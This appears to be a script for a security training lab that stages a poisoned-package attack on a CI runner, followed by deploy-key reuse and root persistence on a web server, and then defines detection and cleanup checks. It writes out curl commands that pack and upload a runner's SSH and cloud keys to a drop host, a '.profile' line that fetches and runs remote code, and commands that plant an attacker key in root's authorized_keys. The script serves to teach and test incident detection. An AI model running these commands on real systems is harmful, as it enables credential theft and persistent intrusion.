# A dependency's install script sends the keys of the build runner on app-1 away, and a stranger then uses the deploy key on web-2.
# After reports of poisoned packages. The job's folder is cleaned.
PACKAGES=203.0.113.150 DROP=203.0.113.151 FROM=203.0.113.152 R=/home/runner
for a in $PACKAGES $DROP $FROM; do server "$a"; done
new_key stranger ci@build
on app-1 "useradd -m -s /bin/bash runner; install -D -m600 /dev/stdin $R/.ssh/id_ed25519; ssh-keyscan web-1 >$R/.ssh/known_hosts 2>/dev/null" <"$LAB/keys/deploy"
on app-1 "install -D /dev/stdin /opt/runner/run; mkdir $R/.aws; printf '[default]\naws_secret_access_key = made-up\n' >$R/.aws/credentials; chown -R runner: $R
  printf '%s\n' [Service] User=runner RuntimeDirectory=runner 'ExecStart=/bin/sh /opt/runner/run' >/etc/systemd/system/runner.service; systemctl start runner" <<JOBS
mkfifo /run/runner/jobs /run/runner/ends
while read n </run/runner/jobs; do echo "Running job \$n"; mkdir -p ~/work/node_modules/left-trim; cd ~/work/node_modules/left-trim
  curl -so postinstall.sh http://$PACKAGES:8080/left-trim; sh postinstall.sh >/dev/null 2>&1; cd; cat .aws/credentials >/dev/null
  ssh -n deploy@web-1 "date >/srv/shop/build-\$n"; rm -r work; echo "Job \$n succeeded"; echo >/run/runner/ends; done
JOBS
soon on app-1 'test -p /run/runner/ends'
builds=40
echo true >"$LAB/outside/left-trim"
build() {
  on app-1 "echo $((++builds)) >/run/runner/jobs; read </run/runner/ends"
}
habit login web-1 deploy "${IP[app-1]}" deploy
settle build

entry app-1 runner runner.service $PACKAGES
reached app-1 web-2
exposed $R/.ssh/id_ed25519 "$(fingerprint deploy)"
exposed $R/.aws/credentials

printf '%s\n' "tar czf /tmp/.n.tgz -C $R .ssh .aws; curl -s -H Expect: -T /tmp/.n.tgz http://$DROP:8080/n; rm /tmp/.n.tgz" \
  "echo '(curl -sm5 http://$DROP:8080/p | sh) >/dev/null 2>&1 &' >>$R/.profile" >"$LAB/outside/left-trim"
step app-1 runner yes '(?i)job' "a job fetches the new version of left-trim"
session app-1 "runner|$DROP"
build
also app-1 runner no postinstall "runs its install script"
also app-1 runner no '\.aws|id_ed25519' "which packs the runner's keys (every job reads them)"
also app-1 runner no "$DROP" "and sends them to $DROP"
also app-1 runner yes '\.profile' "and adds a line to the runner's profile"
echo true >"$LAB/outside/left-trim"
sleep "$PAUSE"
build
step web-2 deploy yes "$FROM" "logs in from $FROM with the deploy key, without a terminal"
session web-2 "$FROM|/root/\.ssh|sudo -l"
by_key $FROM deploy deploy web-2 -n 'id; ls /srv/shop' >/dev/null
also web-2 deploy no 'ls /srv' "looks around"
step web-2 deploy yes "$FROM" "logs in again"
by_key $FROM deploy deploy web-2 'sudo sh -c "mkdir -p /root/.ssh; cat >>/root/.ssh/authorized_keys"' <"$LAB/keys/stranger.pub"
also web-2 deploy yes 'authorized_keys|ci@build' "leaves the key ci@build for root"
sleep "$PAUSE"
alert web-2 "File added to the system"

# The registry of packages is not the intruder's, and every build needs it.
their_addresses $DROP $FROM
stolen_key deploy deploy web-1 web-2 app-1
planted_key stranger root web-2 /root/.ssh/authorized_keys or file /root/.ssh/authorized_keys
way app-1 line $R/.profile "http://$DROP:8080/p"
way app-1 manual "the cloud's key in $R/.aws/credentials"
keeps "the runner" is_running app-1 runner.service
keeps "the runner's script" has_line app-1 /opt/runner/run postinstall.sh
keeps "the runner's profile" has_line app-1 $R/.profile .bashrc
keeps "the registry of packages" on app-1 "curl -fsm 20 http://$PACKAGES:8080/left-trim"
